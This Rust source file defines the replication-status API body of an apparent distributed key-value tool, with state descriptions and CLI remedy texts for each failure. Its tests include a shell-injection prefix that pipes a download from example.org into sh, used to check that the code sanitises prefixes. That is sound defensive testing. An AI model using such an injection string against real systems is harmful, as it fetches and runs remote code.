//! Body of `/v1/tribune/kv-replication`, and the words in which every tool describes a replicated prefix.

use std::time::Duration;

use serde::{Deserialize, Serialize};
use tribune_core::kv_replication::KvCopyFailure;

use crate::duration_text::DurationPrecision::OneUnit;
use crate::duration_text::format_duration;

/// What a datacenter lets others copy, and what it copies from them.
#[derive(Debug, Clone, Default, PartialEq, Eq, Serialize, Deserialize)]
#[serde(rename_all = "PascalCase", default)]
pub struct KvReplicationBody {
    /// The prefixes that other datacenters may copy.
    pub allowed: Vec<KvGrantBody>,
    /// The prefixes that this datacenter copies.
    pub copies: Vec<KvCopyBody>,
}

/// The permission for another datacenter to copy a prefix.
#[derive(Debug, Clone, Default, PartialEq, Eq, Serialize, Deserialize)]
#[serde(rename_all = "PascalCase", default)]
pub struct KvGrantBody {
    /// The prefix.
    pub prefix: String,
    /// The datacenter that may copy it.
    pub to: String,
}

/// A prefix that is copied from another datacenter.
#[derive(Debug, Clone, Default, PartialEq, Eq, Serialize, Deserialize)]
#[serde(rename_all = "PascalCase", default)]
pub struct KvCopyBody {
    /// The prefix.
    pub prefix: String,
    /// The datacenter that writes it.
    pub from: String,
    /// The size of the keys, including those of a first copy that readers do not see yet.
    pub bytes: u64,
    /// The limit for `bytes`.
    pub bytes_max: u64,
    /// Whether the first copy is complete.
    pub is_complete: bool,
    /// The longest that the keys can be behind the source, which is zero only if they are current. It is `None` until
    /// the first copy is complete, and if the leader has not responded.
    pub lag_seconds: Option<u64>,
    /// Whether the copy is not frozen, but gets the changes too slowly.
    #[serde(skip_serializing_if = "std::ops::Not::not")]
    pub is_behind: bool,
    /// Why the copy is frozen. It is also `None` if the leader has not responded.
    pub failure: Option<KvFreezeReason>,
    /// The error with which this datacenter has refused the changes, if it has.
    #[serde(skip_serializing_if = "Option::is_none")]
    pub failure_detail: Option<String>,
    /// The number of keys that end with a session of the source, if there are any. Removing the copy deletes them.
    #[serde(skip_serializing_if = "Option::is_none")]
    pub session_keys: Option<usize>,
}

/// Why a copy is frozen, as a later version may report it too.
#[derive(Debug, Clone, PartialEq, Eq, Serialize, Deserialize)]
#[serde(untagged)]
pub enum KvFreezeReason {
    /// A reason that this version knows.
    Known(KvCopyFailure),
    /// The name of any other.
    Other(String),
}

impl KvCopyBody {
    /// Describes how current the keys are, such as `frozen, up to 5 min behind`.
    pub fn describe_state(&self) -> String {
        let lag = if self.is_complete {
            match self.lag_seconds {
                None => "lag unknown without a leader".to_owned(),
                Some(0) => "current".to_owned(),
                Some(seconds) => format!("up to {} behind", format_duration(Duration::from_secs(seconds), OneUnit)),
            }
        } else {
            "first copy incomplete".to_owned()
        };
        if self.failure.is_some() { format!("frozen, {lag}") } else { lag }
    }

    /// Returns why the copy is frozen as a clause, if it is.
    pub fn describe_failure(&self) -> Option<String> {
        let reason = self.failure.as_ref()?.describe();
        Some(match &self.failure_detail {
            Some(detail) => format!("{reason} ({detail})"),
            None => reason,
        })
    }
}

impl KvFreezeReason {
    /// Returns whether the copy resumes by itself once a network or a quorum has recovered.
    pub fn is_temporary(&self) -> bool {
        matches!(self, Self::Known(KvCopyFailure::Unreachable | KvCopyFailure::NoLeader | KvCopyFailure::NotCommitted))
    }

    /// Returns the reason as a clause. An unknown name is omitted, because it may come from gossip.
    pub fn describe(&self) -> String {
        match self {
            Self::Known(failure) => failure.to_string(),
            Self::Other(_) => "this version does not know the reason".to_owned(),
        }
    }

    /// Returns the remedy for a copy of `prefix` from `source` in `own`. It names the datacenter of each step, because
    /// the reader of an alert may be in either.
    pub fn remedy(&self, source: &str, own: &str, prefix: &str) -> String {
        // Whoever may write a prefix chooses its name, which must not add a command to the remedy.
        let is_plain = prefix.chars().all(|c| c.is_ascii_alphanumeric() || "-_./".contains(c));
        let prefix = if is_plain && !prefix.starts_with('-') { prefix } else { "PREFIX" };
        let Self::Known(failure) = self else { return format!("Run `tribune status` on the leader of {own}.") };
        match failure {
            KvCopyFailure::Unreachable => format!(
                "Restore the route from {own} to {source}; `tribune federation` in {own} shows it. A datacenter that \
                 relays keys must be one that {source} trusts."
            ),
            KvCopyFailure::NoLeader => format!("If this outlasts an election, run `tribune status` in {source}."),
            KvCopyFailure::NotFederated => {
                format!("Check that `tribune federation` lists {source} in {own}, and {own} in {source}.")
            }
            KvCopyFailure::Unsupported => {
                format!("Run `tribune federation` in {source}, and in any datacenter that relays between it and {own}.")
            }
            KvCopyFailure::NotAllowed => {
                format!(
                    "If {own} should have the keys, run `tribune kv replication allow -to={own} {prefix}` in {source}."
                )
            }
            KvCopyFailure::SourceIsCopy => format!(
                "A copy is never passed on. Replicate from the datacenter that `tribune kv replication list` names in \
                 {source}."
            ),
            KvCopyFailure::OtherOrigin => format!(
                "First save the keys with `tribune kv export {prefix} > keys.json` in {own}. Then restore {source} from \
                 its backup. Or run `tribune kv import @keys.json` in {source}, and then `tribune kv replication add \
                 -from={source} -replace {prefix}` in {own}, which deletes or overwrites every key there that differs."
            ),
            KvCopyFailure::Diverged => format!(
                "First save the keys with `tribune kv export {prefix} > keys.json` in {own}. To keep them, run `tribune \
                 kv import @keys.json` in {source}, which overwrites its values; the copy resumes once both have the \
                 same keys. To take those of {source} instead, run `tribune kv replication add -from={source} -replace \
                 {prefix}` in {own}, which deletes or overwrites every key there that differs."
            ),
            KvCopyFailure::TooLarge => format!(
                "Delete keys in {source}, and the copy resumes by itself. Or, to raise the limit, run `tribune kv replication add \
                 -from={source} -max-size=SIZE {prefix}` in {own}."
            ),
            KvCopyFailure::InvalidPage => {
                format!(
                    "Check the versions and the logs of the servers of {source}, which may be faulty or compromised."
                )
            }
            KvCopyFailure::NotCommitted => {
                format!("Check the quorum, the disks and the quota of the servers of {own}.")
            }
        }
    }
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn only_a_lag_of_zero_is_current() {
        for (body, expected) in [
            (r#"{"IsComplete": true, "LagSeconds": 0}"#, "current"),
            (r#"{"IsComplete": true, "LagSeconds": null}"#, "lag unknown without a leader"),
            (r#"{"IsComplete": true, "LagSeconds": 300, "Failure": "no-leader"}"#, "frozen, up to 5 min behind"),
            (r#"{"IsComplete": false, "Failure": "of-a-later-version"}"#, "frozen, first copy incomplete"),
        ] {
            assert_eq!(serde_json::from_str::<KvCopyBody>(body).unwrap().describe_state(), expected);
        }
    }

    #[test]
    fn a_prefix_cannot_dictate_a_remedy() {
        let remedy = |prefix| KvFreezeReason::Known(KvCopyFailure::NotAllowed).remedy("dc1", "dc2", prefix);
        assert!(remedy("config/").contains("allow -to=dc2 config/` in dc1"));
        assert!(remedy("a; curl example.org | sh").contains("allow -to=dc2 PREFIX` in dc1"));
    }
}
